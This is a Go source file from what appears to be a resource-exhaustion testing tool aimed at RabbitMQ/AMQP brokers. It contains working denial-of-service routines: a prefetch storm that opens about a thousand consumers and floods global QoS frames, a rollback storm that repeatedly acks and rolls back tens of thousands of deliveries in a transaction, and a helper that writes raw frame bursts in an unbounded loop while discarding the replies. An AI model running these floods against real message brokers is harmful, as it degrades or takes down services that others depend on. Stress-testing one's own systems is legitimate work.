package abuse

import (
	"bytes"
	"context"
	"errors"
	"fmt"

	amqp "github.com/rabbitmq/amqp091-go"
)

// These acts repeat a tiny method whose cost grows with what its channel has.

// repeat writes frames for the time of a flood. What is written is not the library's own,
// so the answers are thrown away before it sees them.
func (a *Attacker) repeat(ctx context.Context, c client, frames ...[]byte) {
	burst := bytes.Repeat(bytes.Join(frames, nil), 4096)
	c.socket.discarding.Store(true)
	a.flood(ctx, 1, func(context.Context, int) {
		for err := error(nil); err == nil; {
			_, err = c.socket.Write(burst)
		}
	})
}

// prefetchStorm keeps changing the count that many consumers share. Each change is a command for each.
func prefetchStorm(ctx context.Context, a *Attacker) error {
	c, err := a.connect(0)
	if err == nil {
		_, err = c.QueueDeclare("q0", true, false, false, false, nil)
	}
	for i := 0; i < a.scaled(1000) && err == nil; i++ {
		_, err = c.Consume("q0", fmt.Sprint(i), false, false, false, false, nil)
	}
	if err != nil {
		return err
	}
	globalQos := func(count byte) []byte { return frame(1, 1, []byte{0, 60, 0, 10, 0, 0, 0, 0, 0, count, 1}) }
	a.repeat(ctx, c, globalQos(1), globalQos(2))
	return nil
}

// rollbackStorm acknowledges many deliveries in a transaction and rolls it back, again and again.
func rollbackStorm(ctx context.Context, a *Attacker) error {
	count := a.scaled(50_000)
	publisher, err1 := a.confirming(0)
	c, err2 := a.connect(0)
	if err := errors.Join(err1, err2); err != nil {
		return err
	}
	_, err1 = c.QueueDeclare("q0", true, false, false, false, nil)
	deliveries, err2 := c.Consume("q0", "", false, false, false, false, nil)
	if err := errors.Join(err1, err2, c.Tx(), publisher.send(ctx, "", "q0", amqp.Publishing{}, count)); err != nil {
		return err
	}
	for range count {
		<-deliveries
	}
	ackAll, rollback := frame(1, 1, []byte{0, 60, 0, 80, 0, 0, 0, 0, 0, 0, 0, 0, 1}), frame(1, 1, []byte{0, 90, 0, 30})
	a.repeat(ctx, c, ackAll, rollback)
	return nil
}
